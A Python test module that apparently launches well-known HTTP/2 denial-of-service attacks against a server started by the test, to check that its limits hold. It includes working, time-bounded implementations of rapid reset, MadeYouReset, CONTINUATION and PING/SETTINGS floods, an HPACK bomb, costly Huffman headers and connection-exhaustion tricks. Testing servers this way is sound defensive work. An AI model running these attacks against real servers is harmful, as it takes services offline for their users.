"""Well-known denial-of-service attacks on HTTP/2 servers, for use against a member that the test has started.

Each attack is named as in the security literature, and stops after a bounded time. kvstore/transport/wire/limits.py
defines the limits that defend against them."""

import asyncio
import contextlib
import logging
import os
import sys
import time
from functools import partial

from hpack import Encoder
from hpack.huffman import HuffmanEncoder
from hpack.huffman_constants import REQUEST_CODES, REQUEST_CODES_LENGTH

from kvstore.pb.etcdserverpb_pb2 import PutRequest, RangeRequest
from kvstore.transport.wire import frames as h2
from kvstore.transport.wire.frames import frame
from kvstore.transport.wire.headers import literal
from kvstore.transport.wire.messages import PREFIX

ATTACK_S = float(os.environ.get("ABUSE_SECONDS", "1"))
RANGE, PUT, WATCH = "/etcdserverpb.KV/Range", "/etcdserverpb.KV/Put", "/etcdserverpb.Watch/Watch"
LARGE_RANGE = RangeRequest(key=b"large/", range_end=b"large0").SerializeToString()
"""A request for the keys that the test has written. The response is about 1 MiB."""


class HostileConnection:
    """An HTTP/2 connection that sends arbitrary frames and discards the responses."""

    def __init__(self, reader, writer, window=h2.DEFAULT_WINDOW, *, reads=True):
        self._writer, self._encoder, self._next_stream = writer, Encoder(), 1
        self._encoder.header_table_size = 0
        self._read_task = asyncio.ensure_future(self._read(reader) if reads else asyncio.sleep(3600))
        self.write(h2.PREFACE + frame(h2.SETTINGS, 0, 0, h2.SETTING.pack(h2.INITIAL_WINDOW_SIZE, window)))

    def write(self, data):
        self._writer.write(data)

    async def flush(self):
        """Waits until the write buffer has drained. Returns False if the member has closed the connection."""
        with contextlib.suppress(ConnectionError, TimeoutError):
            async with asyncio.timeout(ATTACK_S):
                await self._writer.drain()
        await asyncio.sleep(0)
        return not self._read_task.done()

    def new_stream(self):
        """Returns the id of the next stream."""
        stream, self._next_stream = self._next_stream, self._next_stream + 2
        return stream

    def head(self, path):
        fields = {":method": "POST", ":scheme": "http", ":path": path, "content-type": "application/grpc"}
        return self._encoder.encode(list(fields.items()))

    def open(self, path, message=None):
        stream = self.new_stream()
        self.write(frame(h2.HEADERS, h2.END_HEADERS, stream, self.head(path)))
        if message is not None:
            self.write(frame(h2.DATA, h2.END_STREAM, stream, PREFIX.pack(0, len(message)) + message))
        return stream

    async def _read(self, reader):
        with contextlib.suppress(ConnectionError):
            while await reader.read(1 << 16):
                pass

    async def close(self):
        self._read_task.cancel()
        self._writer.close()
        with contextlib.suppress(ConnectionError, TimeoutError):
            async with asyncio.timeout(1):
                await self._writer.wait_closed()


@contextlib.asynccontextmanager
async def connected(endpoint, **options):
    host, port = endpoint.rsplit(":", 1)
    connection = HostileConnection(*await asyncio.open_connection(host, int(port)), **options)
    try:
        yield connection
    finally:
        await connection.close()


def flood(step, count=100):
    """Returns an attack that repeats `step` as fast as possible for ATTACK_S, and flushes after every `count` steps.
    The attack reconnects whenever the member closes the connection."""

    async def attack(endpoint):
        deadline = time.monotonic() + ATTACK_S
        while time.monotonic() < deadline:
            async with connected(endpoint) as connection:
                while time.monotonic() < deadline and await connection.flush():
                    for _ in range(count):
                        step(connection)

    return attack


def rapid_reset(connection):
    stream = connection.open(RANGE, LARGE_RANGE)
    connection.write(frame(h2.RST_STREAM, 0, stream, h2.U32.pack(h2.CANCEL)))


def made_you_reset(connection):
    """Makes the member reset its own streams, by window updates that overflow (CVE-2025-8671)."""
    stream = connection.open(RANGE, LARGE_RANGE)
    connection.write(frame(h2.WINDOW_UPDATE, 0, stream, h2.U32.pack(h2.WINDOW_MAX)))


SETTINGS = frame(h2.SETTINGS, 0, 0, h2.SETTING.pack(h2.INITIAL_WINDOW_SIZE, 1))
PING = frame(h2.PING, 0, 0, b"12345678")


def continuation(connection):
    """Sends a header block that never ends."""
    stream = connection.new_stream()
    connection.write(frame(h2.HEADERS, 0, stream, literal("a", "b" * 100)))
    for _ in range(20):
        connection.write(frame(h2.CONTINUATION, 0, stream, literal("a", "b" * 120) * 100))


def hpack_bomb(connection):
    """Adds a large header to the HPACK table, and refers to it thousands of times."""
    stream = connection.new_stream()
    insert = b"\x40\x01x\x7f\xe1\x1e" + b"v" * 4000  # adds header "x" with a 4,000-byte value to the table
    connection.write(frame(h2.HEADERS, h2.END_HEADERS | h2.END_STREAM, stream, insert + b"\xbe" * 12_000))


_HUFFMAN_VALUE = HuffmanEncoder(REQUEST_CODES, REQUEST_CODES_LENGTH).encode(b"\x01" * 20_000)


def huffman(connection):
    """Sends headers that are as expensive to decode as possible: Huffman-coded, with the longest codes, and all
    different."""
    stream = connection.new_stream()
    size, encoded_length = len(_HUFFMAN_VALUE) - 127, bytearray(b"\xff")
    while size >= 128:
        encoded_length.append(size & 127 | 128)
        size >>= 7
    encoded_length.append(size)
    block = (
        connection.head(RANGE)
        + literal("n", str(stream))
        + b"\x00\x01x"
        + bytes(encoded_length)
        + _HUFFMAN_VALUE
    )
    at = h2.MAX_FRAME_BYTES
    connection.write(frame(h2.HEADERS, 0, stream, block[:at]))
    while len(block) - at > h2.MAX_FRAME_BYTES:
        connection.write(frame(h2.CONTINUATION, 0, stream, block[at : at + h2.MAX_FRAME_BYTES]))
        at += h2.MAX_FRAME_BYTES
    connection.write(frame(h2.CONTINUATION, h2.END_HEADERS, stream, block[at:]))


async def unread_responses(endpoint, **options):
    """Sends 2,000 requests for 1 MiB each. `options` determine how the connection avoids receiving the responses."""
    async with connected(endpoint, **options) as connection:
        connection.write(frame(h2.WINDOW_UPDATE, 0, 0, h2.U32.pack(h2.WINDOW_MAX - h2.DEFAULT_WINDOW)))
        for _ in range(2_000):
            connection.open(RANGE, LARGE_RANGE)
        await connection.flush()
        await asyncio.sleep(ATTACK_S)


async def idle_streams(endpoint):
    """Opens 10,000 streams on one connection, and sends no message on them."""
    async with connected(endpoint) as connection:
        for number in range(10_000):
            connection.open(WATCH)
            if number % 500 == 0 and not await connection.flush():
                break
        await asyncio.sleep(ATTACK_S)


async def half_open(endpoint):
    """Opens 500 connections that send nothing, or only a part of the HTTP/2 preface."""
    host, port = endpoint.rsplit(":", 1)
    writers = [(await asyncio.open_connection(host, int(port)))[1] for _ in range(500)]
    for number, writer in enumerate(writers):
        writer.write(h2.PREFACE[: number % 20])
    await asyncio.sleep(ATTACK_S)
    for writer in writers:
        writer.close()


async def endless_requests(endpoint):
    """Sends 200 puts of 1 MiB without their last byte."""
    async with connected(endpoint) as connection:
        request = PutRequest(key=b"endless", value=b"v" * (1 << 20)).SerializeToString()
        data = PREFIX.pack(0, len(request)) + request[:-1]
        for _ in range(200):
            stream = connection.open(PUT)
            for at in range(0, len(data), h2.MAX_FRAME_BYTES):
                connection.write(frame(h2.DATA, 0, stream, data[at : at + h2.MAX_FRAME_BYTES]))
            if not await connection.flush():
                break
        await asyncio.sleep(ATTACK_S / 2)


ATTACKS = {
    "rapid reset": flood(rapid_reset),
    "MadeYouReset": flood(made_you_reset),
    "SETTINGS flood": flood(lambda connection: connection.write(SETTINGS), 1000),
    "PING flood": flood(lambda connection: connection.write(PING), 1000),
    "CONTINUATION flood": flood(continuation, 1),
    "HPACK bomb": flood(hpack_bomb, 10),
    "Huffman-coded headers": flood(huffman, 1),
    "zero window": partial(unread_responses, window=0),
    "socket that is not read": partial(unread_responses, window=h2.WINDOW_MAX, reads=False),
    "10,000 idle streams": idle_streams,
    "half-open connections": half_open,
    "requests without an end": endless_requests,
}


if __name__ == "__main__":
    # Hides warnings about writes to closed connections, which are expected.
    logging.getLogger("asyncio").setLevel(logging.ERROR)
    asyncio.run(ATTACKS[sys.argv[1]](sys.argv[2]))
